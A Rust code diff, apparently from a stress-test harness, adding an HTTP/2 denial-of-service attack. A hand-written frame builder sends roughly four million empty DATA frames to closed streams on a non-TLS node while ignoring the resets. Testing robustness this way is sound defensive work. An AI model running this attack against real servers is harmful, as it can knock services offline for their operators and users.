@@ -52,6 +52,8 @@ pub enum Attack {
     BaitAndSwitch,
     /// 20 streams, each with a batch of two million empty requests
     EmptyRequests,
+    /// Four million messages for calls that are over, whose resets are not read, to a node without TLS
+    Resets,
 }
 
 /// The attack lasts until this is dropped.
@@ -125,6 +127,7 @@ impl Target {
                 let batch = framed([10, 0].repeat(MESSAGE_BYTES / 2));
                 many(20, |_| self.calls("TransactStream", 1, batch.clone(), false)).await
             }
+            Attack::Resets => many(1, |_| self.unread_resets()).await,
         }
     }
 
@@ -163,6 +166,16 @@ impl Target {
         for _ in 0..200 {
             stream.write_all(&piece).await.ok()?;
         }
+        Some(stream)
+    }
+
+    /// Returns when all is sent, or the node has hung up.
+    async fn unread_resets(&self) -> Option<TcpStream> {
+        const LAST: u32 = 8_000_001;
+        let mut stream = self.dial("addr").await?;
+        let messages = (1..LAST).step_by(2).flat_map(|call| raw::frame(raw::DATA, 1, call, &[]));
+        let bytes = Vec::from_iter(raw::preface().into_iter().chain(raw::call(LAST)).chain(messages));
+        _ = stream.write_all(&bytes).await;
         Some(stream)
     }
 
@@ -210,6 +223,25 @@ impl Target {
 async fn many<T: Any, F: Future<Output = Option<T>>>(count: usize, one: impl Fn(usize) -> F) -> Held {
     let all = stream::iter(0..count).map(one).buffer_unordered(DIALS_AT_ONCE);
     all.filter_map(async |held| Some(Box::new(held?) as Box<dyn Any>)).collect().await
+}
+
+/// HTTP/2 by hand, for what a library would not send.
+pub mod raw {
+    pub const DATA: u8 = 0;
+
+    pub fn frame(kind: u8, flags: u8, call: u32, payload: &[u8]) -> Vec<u8> {
+        [&(payload.len() as u32).to_be_bytes()[1..], &[kind, flags], &call.to_be_bytes(), payload].concat()
+    }
+
+    /// With empty settings.
+    pub fn preface() -> Vec<u8> {
+        [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &frame(4, 0, 0, &[])].concat()
+    }
+
+    /// The headers of `POST /`.
+    pub fn call(call: u32) -> Vec<u8> {
+        frame(1, 4, call, &[0x83, 0x86, 0x84])
+    }
 }
 
 fn head(method: &str) -> http::Request<()> {
